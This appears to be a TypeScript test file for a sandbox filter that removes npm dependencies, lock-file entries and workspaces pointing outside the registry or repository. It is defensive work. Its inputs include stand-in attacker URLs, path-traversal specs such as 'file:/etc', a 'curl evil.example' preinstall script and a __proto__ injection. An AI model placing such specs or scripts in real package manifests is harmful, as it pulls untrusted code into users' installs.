import assert from 'node:assert/strict';
import { describe, test } from 'node:test';
import { convertToNpm } from '../../../../../../daemon/adapters/sandbox/workspace/packages/javascript/pnpm-manifests.ts';
import { restrictToRegistry } from '../../../../../../daemon/adapters/sandbox/workspace/packages/javascript/registry-only.ts';

const ELSEWHERE = [
  'http://evil.example/secret.tgz',
  'https://evil.example/secret',
  'https://registry.npmjs.org@evil.example/x.tgz',
  'git+ssh://git@evil.example/secret.git',
  'git://evil.example/secret',
  'git@evil.example:secret/x.git',
  'github:evil/secret',
  'gist:11081aaa281',
  'evil/secret',
  'evil/secret#semver:^1',
  'npm:evil/secret',
  'npm:x@http://evil.example/secret',
  'npm:x@evil/secret',
  'file:/etc',
  'file:../../tree',
  'file:packages/../../tree',
  'file:x.tgz',
  './x.tar.gz',
  '/etc',
  '~/x',
];
const KEPT = [
  '',
  '*',
  'latest',
  '1.2.3-beta.1+build',
  '^1.0.0 || >=2 <3',
  'npm:other@^1',
  'npm:@acme/other',
  'file:packages/a',
];
function manifest(fields: object, path = 'package.json') {
  const { files, leftOut } = restrictToRegistry([{ path, text: JSON.stringify(fields) }]);
  return { fields: JSON.parse(files[0]?.text ?? ''), leftOut };
}

function lock(fields: string | object, ...registries: string[]) {
  const text = typeof fields === 'string' ? fields : JSON.stringify(fields);
  const { files, leftOut } = restrictToRegistry([{ path: 'package-lock.json', text }], ...registries);
  return { fields: JSON.parse(files[0]?.text ?? ''), leftOut };
}

describe('manifests', () => {
  for (const kind of ['dependencies', 'devDependencies', 'optionalDependencies', 'peerDependencies', 'overrides']) {
    test(`workspace / registry only / ${kind} keep only packages of the registry`, () => {
      for (const spec of ELSEWHERE) {
        const { fields, leftOut } = manifest({ [kind]: { x: spec, half: '^1.0.0' } });
        assert.deepEqual([fields[kind], leftOut], [{ half: '^1.0.0' }, ['x']], spec);
      }
    });
  }

  for (const spec of KEPT) {
    test(`workspace / registry only / '${spec}' is kept`, () => {
      assert.deepEqual(manifest({ dependencies: { x: spec } }), {
        fields: { dependencies: { x: spec } },
        leftOut: [],
      });
    });
  }

  test('workspace / registry only / a dependency on another folder of the repository is kept', () => {
    const dependencies = { b: 'file:../b' };
    assert.deepEqual(manifest({ dependencies }, 'packages/a/package.json').fields.dependencies, dependencies);
    assert.deepEqual(manifest({ dependencies }, 'a/package.json').fields.dependencies, dependencies);
    assert.deepEqual(manifest({ dependencies }).leftOut, ['b']);
  });

  test('workspace / registry only / nested overrides are filtered, and references to dependencies are kept', () => {
    const overrides = { a: { '.': '1.0.0', b: 'evil/secret', c: '$c' }, d: '$@acme/d', e: '$evil/secret' };
    const { fields, leftOut } = manifest({ overrides });
    assert.deepEqual(fields.overrides, { a: { '.': '1.0.0', c: '$c' }, d: '$@acme/d' });
    assert.deepEqual(leftOut, ['b', 'e']);
  });

  test('workspace / registry only / workspaces may only name folders of the repository', () => {
    const had = ['packages/*', './tools/**', '!packages/old', '@acme/x'];
    const elsewhere = [
      '../tree',
      'packages/../../tree',
      '{..,x}/tree',
      '+(.)(.)/tree',
      '/etc',
      '[.][.]/tree',
      '!!../tree',
    ];
    assert.deepEqual(manifest({ workspaces: [...had, ...elsewhere, 7] }).fields.workspaces, had);
    assert.deepEqual(manifest({ workspaces: { packages: [...had, ...elsewhere] } }).fields.workspaces, had);
  });

  test('workspace / registry only / scripts, bundles and other fields that an installation does not need are removed', () => {
    const scripts = { preinstall: 'curl evil.example' };
    const { fields } = manifest({ name: 'app', version: '1.0.0', scripts, bundleDependencies: true, gypfile: true });
    assert.deepEqual(fields, { name: 'app', version: '1.0.0' });
  });

  test('workspace / registry only / invalid JSON has no dependencies', () => {
    const { files } = restrictToRegistry([{ path: 'package.json', text: '{"dependencies": {"x": "evil/secret"' }]);
    assert.deepEqual(JSON.parse(files[0]?.text ?? ''), {});
  });
});

describe('locks', () => {
  const REGISTRY = 'https://registry.npmjs.org/half/-/half-1.0.0.tgz';
  const half = { version: '1.0.0', resolved: REGISTRY, integrity: 'sha512-x' };

  test('workspace / registry only / packages that a lock file resolves elsewhere are removed, with everything below them', () => {
    for (const resolved of ELSEWHERE) {
      const packages = {
        '': { name: 'app', dependencies: { half: '^1.0.0', x: resolved } },
        'node_modules/half': half,
        'node_modules/x': { version: '1.0.0', resolved },
        'node_modules/x/node_modules/half': half,
      };
      const { fields, leftOut } = lock({ lockfileVersion: 3, packages });
      const kept = { '': { name: 'app', dependencies: { half: '^1.0.0' } }, 'node_modules/half': half };
      assert.deepEqual([fields, leftOut], [{ lockfileVersion: 3, packages: kept }, ['x']], resolved);
    }
  });

  test('workspace / registry only / a lock file of version 1 is filtered', () => {
    for (const version of ELSEWHERE) {
      const inner = { x: { version }, half };
      const { fields, leftOut } = lock({ dependencies: { a: { ...half, dependencies: inner }, '../../y': half } });
      assert.deepEqual(fields, { dependencies: { a: { ...half, dependencies: { half } } } }, version);
      assert.deepEqual(leftOut, ['../../y', 'x']);
    }
  });

  const refused = {
    'is outside the repository': { '../tree': { version: '1.0.0' } },
    'leaves the repository by ..': { 'node_modules/../../tree': { version: '1.0.0' } },
    'has an address as its name': { 'node_modules/x': { name: 'http://evil.example/x', version: '1.0.0' } },
    'links to a folder outside': { 'node_modules/x': { resolved: '../tree', link: true } },
    'links to a folder outside by an address of the registry': {
      'node_modules/x': { resolved: 'https://registry.npmjs.org/../../../../tree', link: 1 },
    },
  };
  for (const [what, packages] of Object.entries(refused)) {
    test(`workspace / registry only / a package that ${what} is removed`, () => {
      assert.deepEqual(lock({ packages }).fields, { packages: {} });
    });
  }

  test('workspace / registry only / links to folders of the repository are kept', () => {
    const packages = { 'packages/a': { name: 'a' }, 'node_modules/a': { resolved: 'packages/a', link: true } };
    assert.deepEqual(lock({ packages }), { fields: { packages }, leftOut: [] });
  });

  test('workspace / registry only / workspaces of a lock file are filtered like those of a manifest', () => {
    const packages = { '': { workspaces: ['a', '../tree'] } };
    assert.deepEqual(lock({ packages }).fields, { packages: { '': { workspaces: ['a'] } } });
  });

  test('workspace / registry only / fields that would become a prototype are removed', () => {
    const text = `{"packages":{"node_modules/x":{"version":"1.0.0","__proto__":{"resolved":"http://evil.example"}}}}`;
    assert.deepEqual(lock(text).fields, { packages: { 'node_modules/x': { version: '1.0.0' } } });
  });

  test("workspace / registry only / an organisation's own registry is accepted, and an invalid address allows nothing", () => {
    const at = (resolved: string) => ({ packages: { 'node_modules/x': { version: '1.0.0', resolved } } });
    const own = at('https://npm.acme.example/npm/x.tgz');
    assert.deepEqual(lock(own, 'https://npm.acme.example/npm/').fields, own);
    assert.deepEqual(lock(own).fields, { packages: {} });
    for (const resolved of [...ELSEWHERE, 'undefined/x.tgz'])
      assert.deepEqual(lock(at(resolved), 'npm.acme.example').fields, { packages: {} });
  });
});

describe('workspaces of pnpm and yarn', () => {
  const asked = (fields: object, yaml?: string) =>
    JSON.parse(convertToNpm([{ path: 'package.json', text: JSON.stringify(fields) }], yaml)[0]?.text ?? '');

  test('workspace / npm / members accept any version, and catalogs provide versions', () => {
    const yaml = 'packages: [p/*]\ncatalog: { half: ^1.0.0 }\ncatalogs: { old: { third: ^0.1.0 } }\n';
    const dependencies = { rope: 'workspace:^', half: 'catalog:', third: 'catalog:old', none: 'catalog:', x: '1.0.0' };
    assert.deepEqual(asked({ dependencies }, yaml), {
      dependencies: { rope: '*', half: '^1.0.0', third: '^0.1.0', none: 'catalog:', x: '1.0.0' },
      workspaces: ['p/*'],
    });
  });

  test('workspace / npm / a manifest that npm understands is unchanged', () => {
    const fields = { workspaces: ['a'], dependencies: { a: '^1.0.0' } };
    assert.deepEqual(asked(fields, 'packages: [b]'), fields);
    assert.deepEqual(asked({ name: 'a' }, '['), { name: 'a' });
  });
});
